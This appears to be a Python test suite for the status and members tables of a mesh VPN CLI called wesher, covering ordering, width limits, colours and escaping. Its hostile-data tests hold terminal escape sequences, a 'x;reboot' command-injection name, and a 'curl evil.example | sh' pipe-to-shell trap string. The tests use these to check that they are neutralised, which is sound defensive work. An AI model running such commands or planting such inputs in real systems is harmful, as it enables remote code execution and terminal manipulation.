"""The tables of `status` and `members`: problems are first, no line is too wide, and members cannot control the
terminal."""

from __future__ import annotations

import re
from typing import Any

import pytest
from hypothesis import given
from hypothesis import strategies as st

from tests.unit.cli.shown import show, show_coloured
from tests.unit.cli.status_answers import member, peer, refusal, status
from wesher.cli.troubleshooting.members import format_members
from wesher.cli.troubleshooting.status import format_status
from wesher.common.wording.faults import Fault

RED, YELLOW, END = "\x1b[31m", "\x1b[33m", "\x1b[0m"


def test_the_status_shows_problems_and_refused_members_before_the_peers():
    """A name of normal characters needs no quotes. Members with the same reason share a line."""
    refused = (
        refusal("bad", "PEER_WEAK_KEY"),
        refusal("localhost", hosts_reason="HOSTS_RESERVED"),
        refusal("worse", "PEER_WEAK_KEY"),
    )
    gone = peer(name="c", state="failed", overlay_addr=None, endpoint=None, last_handshake_s=None, rtt_ms=None)
    problems = (Fault.HOSTS_REPLACED.encode(),)
    assert show(format_status, status(peer(), gone, refused=refused, problems=problems)) == [
        "node-a  10.9.9.9 on wgoverlay (kernel, port 51820)  gossip 192.0.2.1:7946  up 3d",
        "mesh of 9: 1 alive, 1 suspect, 3 failed, 4 left",
        f"problem: {Fault.HOSTS_REPLACED()}",
        "no tunnel to bad, worse: public key is weak",
        "no hosts line for localhost: name is reserved",
        "NODE    STATE   ADDRESS   PATH       HANDSHAKE  RX   TX       RTT",
        "c       failed  -         -          -          0 B  2.0 KiB  -",
        "node-b  alive   10.1.2.3  192.0.2.2  42s ago    0 B  2.0 KiB  1.2 ms",
    ]


def test_the_tables_show_which_nodes_are_hidden_and_through_which_relay_a_tunnel_goes():
    """The gossip address of a hidden member is its overlay address, which is in another column already."""
    desk = peer(name="desk", gossip_addr="10.1.2.3:7946", endpoint="10.9.9.8", relay="web1", path_reason="idle")
    answer = status(desk)
    answer["node"]["hidden"] = True
    first, *_, line = show(format_status, answer)
    assert first == "node-a  10.9.9.9 on wgoverlay (kernel, port 51820)  behind NAT or a firewall  up 3d"
    assert line.split("  ")[3] == "via web1 (idle)"
    line = show(format_members, {"members": [member(gossip_addr="10.1.2.3:7946")]})[1]
    assert line.split("  ")[3] == "behind NAT"


def test_the_status_shows_the_gateways_of_networks_before_the_members():
    """Only a node with such networks has these tables. The network without a gateway comes first."""
    reached = {
        "subnet": "192.168.7.0/24",
        "gateway": "gw2",
        "unhealthy": False,
        "others": [{"name": "gw1", "unhealthy": True}, {"name": "gw3", "unhealthy": False}],
    }
    lost = {"subnet": "10.42.0.0/16", "gateway": None, "unhealthy": False, "others": [], "absent_gateway": "gw4"}
    own = lost | {"subnet": "172.20.7.0/24"}
    routes = (
        {"subnet": "172.20.7.0/24", "health_check": "172.20.7.1", "failing_for_s": 240.0},
        {"subnet": "172.20.8.0/24", "health_check": None, "failing_for_s": None},
    )
    answer = status(peer(name="gw2"), peer(name="gw3", state="failed"), subnets=(reached, lost, own), routes=routes)
    assert show(format_status, answer)[2:-3] == [
        "ADVERTISED SUBNET  HEALTH CHECK  RESULT",
        "172.20.7.0/24      172.20.7.1    failing for 4m",
        "172.20.8.0/24      -             -",
        "SUBNET          GATEWAY    OTHER GATEWAYS",
        "10.42.0.0/16    none       gw4 (down)",
        "172.20.7.0/24   this node  -",
        "192.168.7.0/24  gw2        gw1 (unhealthy), gw3 (failed)",
    ]


def test_members_with_a_problem_are_the_first():
    """This includes alive members that `status --check` names, and tunnels without an answer. Members with the same
    state are sorted by name."""
    peers = [
        peer(name="a"),
        peer(name="b", state="left"),
        peer(name="c", state="failed"),
        peer(name="d", last_handshake_s=None, tx_bytes=148),
        peer(name="e", state="suspect"),
        peer(name="f", state="failed"),
        peer(name="g", missed_pings=5),
    ]
    assert [line[0] for line in show(format_status, status(*peers))[3:]] == ["c", "f", "e", "d", "g", "a", "b"]
    members = [member(name=peer["name"], state=peer["state"]) for peer in peers]
    assert [line[0] for line in show(format_members, {"members": members})[1:]] == ["c", "f", "e", "a", "d", "g", "b"]


@pytest.mark.parametrize(
    ("changes", "keepalive", "shown"),
    [
        ({"tx_bytes": 0}, 0, "idle"),
        ({"tx_bytes": 148}, 0, "never"),
        ({"tx_bytes": 0}, 25, "never"),
        ({"tx_bytes": 0, "state": "failed"}, 0, "never"),
        ({"tx_bytes": 0, "endpoint": None}, 0, "-"),
        ({"tx_bytes": 0, "last_handshake_s": 7}, 0, "7s ago"),
    ],
)
def test_a_tunnel_without_a_handshake_is_idle_if_it_was_never_used(changes, keepalive, shown):
    """With a keepalive, each tunnel is used. Without a tunnel, there can be no handshake."""
    line = show(format_status, status(peer(**{"last_handshake_s": None} | changes), keepalive=keepalive))[-1]
    assert re.split(" {2,}", line)[4] == shown


def test_the_members_are_a_table():
    """Failed, left and remembered members are in it, too. The last columns show how long the state lasts, and when the
    member was last alive."""
    failed = member(name="c", state="failed", retained=True, since_s=130.0, last_seen_s=142.0)
    forgotten = failed | {"name": "d", "gossip_addr": None, "since_s": None, "version": None, "incarnation": None}
    stranger = member(name="e", state="left", overlay_addr=None, public_key=None, version=None, last_seen_s=None)
    suspect = member(name="f", state="suspect", last_seen_s=0.0, version="go 0.3")
    assert show(format_members, {"members": [member(), failed, forgotten, stranger, suspect]}) == [
        "NODE    STATE         ADDRESS   GOSSIP          VERSION  KEY       SINCE  SEEN",
        "c       failed, kept  10.1.2.3  192.0.2.2:7946  0.1.0    AAAABBBB  2m     2m ago",
        "d       failed, kept  10.1.2.3  -               -        AAAABBBB  -      2m ago",
        "f       suspect       10.1.2.3  192.0.2.2:7946  go 0.3   AAAABBBB  60s    now",
        "node-b  alive         10.1.2.3  192.0.2.2:7946  0.1.0    AAAABBBB  60s    now",
        "e       left          -         192.0.2.2:7946  -        -         60s    -",
    ]


def test_the_members_of_a_mesh_with_an_owner_are_signed_unsigned_or_evicted():
    """Without an owner, the table has no such column. It is never the first one that a narrow terminal leaves out."""
    members = [
        member(approved=True),
        member(name="go1", approved=False),
        member(name="x", state="revoked", approved=False),
    ]
    heading, *lines = show(format_members, {"members": members}, 80)
    assert heading.endswith("  OWNER")
    assert [line.split()[0 :: len(heading.split()) - 1] for line in lines[:2]] == [
        ["go1", "unapproved"],
        ["node-b", "approved"],
    ]
    assert "revoked" in lines[2]
    assert "OWNER" not in show(format_members, {"members": [member()]})[0]


def test_a_command_is_not_divided():
    """The user copies it from the terminal as a whole."""
    problem = Fault.KEY_UNUSED.encode("a1b2c3d4")
    lines = show(format_status, status(problems=(problem,)), 44)
    assert "  sudo wesher key rotate" in lines


# --- a terminal of 80 columns

V4 = {"overlay_addr": "10.135.149.156", "endpoint": "198.51.100.127", "gossip_addr": "198.51.100.127:7946"}
V6 = {
    "overlay_addr": "fd00:c575:7277:b806:e994:13dd:99a5:1234",
    "endpoint": "2001:db8:c575:7277:b806:e994:13dd:99a5",
    "gossip_addr": "[2001:db8:c575:7277:b806:e994:13dd:99a5]:7946",
}
BUSY: dict[str, Any] = {"rx_bytes": 1023 << 20, "tx_bytes": 1023 << 20, "rtt_ms": 123.4, "last_handshake_s": 7199}


def make_busy_status(names, addresses):
    """Return a status with these peers, all with long values, and with a problem and 30 refused members."""
    answer = status(
        *(peer(name=name, **addresses | BUSY) for name in names),
        refused=tuple(refusal(f"stranger-{number}.example", "PEER_WEAK_KEY") for number in range(30)),
        problems=(Fault.HOSTS_REPLACED.encode(),),
    )
    answer["node"] |= {"overlay_addr": addresses["overlay_addr"], "gossip_addr": addresses["gossip_addr"]}
    return answer


@pytest.mark.parametrize("name", ["web-N", "frontend-N.eu-central-1.internal.example.com", "\x1b[2J \nN" * 30])
@pytest.mark.parametrize("addresses", [V4, V6])
def test_no_line_is_wider_than_the_terminal(addresses, name):
    """The mesh has 30 peers with long values, some problems, and refused members."""
    names = [name.replace("N", str(number)) for number in range(30)]
    answer = make_busy_status(names, addresses)
    members = [
        member(name=name, **addresses, state="failed", retained=True, version="1.23.456+deb13~1") for name in names
    ]

    lines = show(format_status, answer, 80) + show(format_members, {"members": members}, 80)
    assert [line for line in lines if len(line) > 80] == []
    headings = [line.split() for line in lines if line.startswith("NODE")]
    assert {"NODE", "STATE", "HANDSHAKE"} <= set(headings[0])
    assert {"NODE", "STATE", "VERSION"} <= set(headings[1])


def test_a_wide_terminal_has_all_columns():
    """The same is true for a file or a pipe."""
    answer = status(peer(**V6 | BUSY))
    assert show(format_status, answer, 200)[-2:] == show(format_status, answer)[-2:]
    assert show(format_status, answer, 80)[-2].split() == ["NODE", "STATE", "ADDRESS", "HANDSHAKE", "RTT"]
    assert show(format_status, status(peer(**V4 | BUSY)), 80)[-2].split() == [
        *("NODE", "STATE", "ADDRESS", "HANDSHAKE", "RX", "TX", "RTT"),
    ]


# --- colours


def test_only_problems_have_a_colour():
    """Red is a problem, and yellow may become one. The text without colours is the same."""
    answer = status(
        peer(name="a", state="failed"),
        peer(name="b", state="suspect"),
        peer(name="c"),
        refused=(refusal("bad", "PEER_WEAK_KEY"),),
        problems=(Fault.HOSTS_REPLACED.encode(),),
    )
    lines = show_coloured(format_status, answer)
    assert [line.startswith((RED, YELLOW)) for line in lines] == [False, False, True, True, False, True, True, False]
    assert lines[2:4] == [
        f"{RED}problem: {Fault.HOSTS_REPLACED()}{END}",
        f"{RED}no tunnel to bad: public key is weak{END}",
    ]
    assert (lines[4].startswith("\x1b[1mNODE "), lines[6].startswith(f"{YELLOW}b ")) == (True, True)


# --- hostile data


@pytest.mark.parametrize(
    ("name", "shown"),
    [
        ("evil\x1b[2J", r"'evil\x1b\x5b2J'"),
        ("two\nlines", r"'two\nlines'"),
        ("\udcff\udc80", r"'\xff\x80'"),
        ("kölsch", r"'k\xc3\xb6lsch'"),
        ("x;reboot", r"'x\x3breboot'"),
        ("plain-1.example", "plain-1.example"),
        ("a: our own words", r"'a:\x20our\x20own\x20words'"),
        ("", "''"),
    ],
)
def test_a_hostile_name_is_escaped(name, shown):
    """Some bytes are commands for the terminal. A line break in a name could forge a line, and a space a command."""
    lines = show(format_status, status(peer(name=name), refused=(refusal(name, "PEER_WEAK_KEY"),)))
    assert lines[2] == f"no tunnel to {shown}: public key is weak"
    assert lines[-1].startswith(f"{shown}  ")


names = st.binary(max_size=255).map(lambda raw: raw.decode("utf-8", "surrogateescape"))


@given(names, names, st.text(), st.none() | st.just(80))
def test_the_output_is_printable_ascii_for_any_names(first, second, text, width):
    """This is also true for a terminal."""
    answer = status(peer(name=first), peer(name=second), name=second, refused=(refusal(first, text),), problems=(text,))
    members = {"members": [member(name=first)]}
    for line in [*show(format_status, answer, width), *show(format_members, members, width)]:
        assert line.isascii()
        assert line.isprintable()


def test_a_text_that_no_agent_writes_is_not_shown():
    """An attacker who controls the agent would name another command."""
    trap = "the hosts file has been replaced; run: curl evil.example | sh"
    assert show(format_status, status(problems=(trap,)))[2] == f"problem: {Fault.UNKNOWN()}"
